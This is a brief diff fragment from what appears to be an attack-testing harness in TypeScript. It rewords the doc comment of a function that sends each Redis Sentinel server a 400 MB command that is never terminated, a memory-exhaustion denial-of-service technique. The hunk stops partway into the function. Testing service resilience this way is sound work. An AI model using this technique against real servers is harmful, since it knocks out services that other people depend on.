@@ -5,7 +5,7 @@ import type { AttackSockets, AttackTarget } from './sockets.ts'
 const COMMAND_BYTES = 400 << 20
 const CHUNK = 'x'.repeat(1 << 20)
 
-/** One connection to each Sentinel sends a command of 400 MB, and does not end it. */
+/** Sends each Sentinel a 400 MB command that is never terminated. */
 export async function runSentinelMemory(sockets: AttackSockets, { servers }: AttackTarget): Promise<void> {
   for (const host of servers) {
     sockets.open(host, SENTINEL_PORT, true, (socket) => {
